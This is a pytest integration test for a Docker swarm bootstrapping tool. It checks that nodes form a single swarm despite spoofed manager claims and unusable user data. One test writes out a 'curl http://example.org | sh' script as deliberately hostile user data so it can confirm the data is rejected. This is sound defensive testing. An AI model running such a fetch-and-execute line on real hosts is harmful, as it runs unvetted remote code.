"""Boots that form a swarm, and boots that must not."""

from __future__ import annotations

import json
from collections import Counter

import pytest
from docker.api.client import APIClient

from quorate.agent.steward.apply import commit_proof
from quorate.agent.steward.membership.check_voters import CHECK_SECONDS, CheckedNodes, VoterCheck
from quorate.image.build import require_tested_engine
from quorate.swarm.docker.client import Engine
from quorate.swarm.docker.node_lookup import has_node
from quorate.swarm.state.snapshot import Node
from quorate_lab.hosts.namespaces import inside

from .. import debian_13
from ..waiting import eventually
from .cluster import AgentCluster


@pytest.mark.part("debian-13")
def test_the_debian_13_test_suite_runs_its_hosts_on_the_debian_13_engine(cluster: AgentCluster) -> None:
    cluster.layout.pools.clear()
    cluster.form()
    found = {
        APIClient(host.docker_host).version()["Version"].partition("+")[0] for host in cluster.managers()
    }
    assert found == {debian_13.VERSION}


@pytest.mark.every_engine
def test_nodes_form_one_swarm_as_planned_despite_false_or_invalid_user_data(cluster: AgentCluster) -> None:
    """Two pools that claim to be managers boot first, and two more have unusable user data."""
    layout = cluster.layout
    subnets = list(layout.subnets.values())
    slot = layout.slots()[0][0]
    layout.pools |= {"evil": 1, "liar": 1}
    layout.write_plan()
    evil = layout.user_data("manager", slot) | {"group": "quorate-hand-worker-evil"}
    layout.group("worker", "evil", subnets, 1, json.dumps(evil).encode())
    liar = layout.user_data("manager", slot)
    layout.group("worker", "liar", subnets, 1, json.dumps(liar).encode())
    del layout.pools["evil"], layout.pools["liar"]
    eventually(lambda: cluster.said("join").count("trying again") >= 2)
    layout.group("worker", "script", subnets, 1, b"#!/bin/sh\ncurl http://example.org | sh\n")
    foreign = layout.user_data("worker", "foreign") | {"schema": 7}
    layout.group("worker", "foreign", subnets, 1, json.dumps(foreign).encode())

    layout.launch()
    nodes = eventually(lambda: _ten_ready_nodes(cluster))
    assert len(cluster.cluster_ids()) == 1
    require_tested_engine(APIClient(cluster.managers()[0].docker_host).version()["Version"])
    members = [node for node in nodes if node.reachable]
    assert Counter(n.labels["quorate.zone"] for n in members) == dict(
        zip(layout.zones, (2, 2, 1), strict=True)
    )
    assert {n.labels["quorate.slot"] for n in members} == {name for name, _ in layout.slots()}
    hosts = {host.address: host for host in cluster.lab.hosts()}
    for node in nodes:
        assert node.labels["quorate.instance"] == hosts[node.address].instance_id
        assert node.labels["quorate.zone"] == hosts[node.address].zone
        assert node.availability == ("drain" if node.reachable else "active")
    workers = Counter(node.labels.get("quorate.pool") for node in nodes if not node.member)
    assert workers == {"general": 3, "evil": 1, "liar": 1}
    assert all(
        node.labels["tier"] == "general" for node in nodes if node.labels.get("quorate.pool") == "general"
    )

    claim = layout.item("claim")
    assert claim is not None and claim["state"]["S"] == "READY"
    eventually(
        lambda: (
            {a["S"] for a in (layout.item("claim") or {})["addresses"]["L"]}
            == {f"{node.address}:2377" for node in members}
        )
    )
    eventually(lambda: layout.token() == Engine(cluster.managers()[0].docker_host, timeout=20).swarm()[1])

    for pool, reason in (("script", "invalid JSON"), ("foreign", "this image reads schema 1")):
        eventually(lambda pool=pool: _abandoned(cluster, f"quorate-hand-worker-{pool}"))  # type: ignore[misc]
        assert f"failed: user-data: {reason}" in cluster.said("join") or reason in cluster.said("join")
    assert "SWMTKN" not in cluster.said("join") + cluster.said("steward")
    _assert_that_every_manager_tells_members_from_unknown_nodes(cluster)
    _assert_that_voter_probes_detect_a_cut_connection(cluster)


def _assert_that_every_manager_tells_members_from_unknown_nodes(cluster: AgentCluster) -> None:
    host, leader = cluster.leading_host(), cluster.leader()
    root = cluster.certificate(host).with_name("swarm-root-ca.crt")
    managers = [f"{node.address}:2377" for node in cluster.members()]

    def look_up():
        return {
            (has_node([address], root, leader.id), has_node([address], root, "x" * 25))
            for address in managers
        }

    assert inside(cluster.lab.names.netns(host.instance_id), look_up) == {(True, False)}


def _assert_that_voter_probes_detect_a_cut_connection(cluster: AgentCluster) -> None:
    """Probe the voters from the leader's host as its steward does, with a clock that skips waits."""
    host, leader = cluster.leading_host(), cluster.leader()
    engine, now = Engine(str(host.docker_host), timeout=20), 0.0
    root = cluster.certificate(host).with_name("swarm-root-ca.crt")
    voters = VoterCheck(root, lambda: now, last_proof=engine.last_proof)
    commit_proof(engine, leader.id)

    def check() -> CheckedNodes:
        nonlocal now
        now += CHECK_SECONDS
        nodes = engine.nodes()
        return inside(cluster.lab.names.netns(host.instance_id), lambda: voters.check(nodes, leader.id))

    eventually(lambda: not (found := check()).unconfirmed and not found.troubles)
    cut = next(node for node in engine.nodes() if node.reachable and not node.leader)
    cluster.drop_responses(cut, leader)
    eventually(lambda: [node.id for node in check().nodes if node.member and not node.reachable] == [cut.id])
    assert next(node for node in engine.nodes() if node.id == cut.id).reachable, "Swarm's own list"


def _ten_ready_nodes(cluster: AgentCluster) -> tuple[Node, ...]:
    """Return the nodes once there are five members and five workers, labelled and set up."""
    nodes = cluster.nodes_now()
    ready = all(
        node.labels.get("quorate.zone") and node.availability == ("drain" if node.reachable else "active")
        for node in nodes
    )
    return nodes if ready and len(nodes) == 10 and sum(node.reachable for node in nodes) == 5 else ()


def _abandoned(cluster: AgentCluster, group: str) -> bool:
    """Return whether Auto Scaling terminated an instance of the group before it entered service."""
    response = cluster.layout.aws("autoscaling").describe_scaling_activities(AutoScalingGroupName=group)
    return any(
        "Terminating" in activity["Description"] or activity["StatusCode"] in {"Failed", "Cancelled"}
        for activity in response["Activities"]
    )
